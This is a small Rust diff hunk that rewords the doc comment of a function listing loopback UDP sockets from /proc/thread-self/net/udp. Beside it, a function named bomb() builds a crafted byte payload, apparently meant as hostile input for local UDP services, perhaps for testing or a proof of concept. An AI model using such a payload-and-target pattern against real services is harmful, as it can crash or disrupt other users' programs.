@@ -18,7 +18,7 @@ fn bomb() -> Vec<u8> {
     [&[0x53, 0xb0, 1, 0], &blocks[..], &[0]].concat()
 }
 
-/// The UDP sockets on loopback, as every user can list them.
+/// The UDP sockets on loopback, which any user can list.
 fn loopback_sockets() -> Vec<SocketAddrV4> {
     let table = fs::read_to_string("/proc/thread-self/net/udp").unwrap();
     let addresses = table.lines().skip(1).map(|line| line.split_whitespace().nth(1).unwrap());
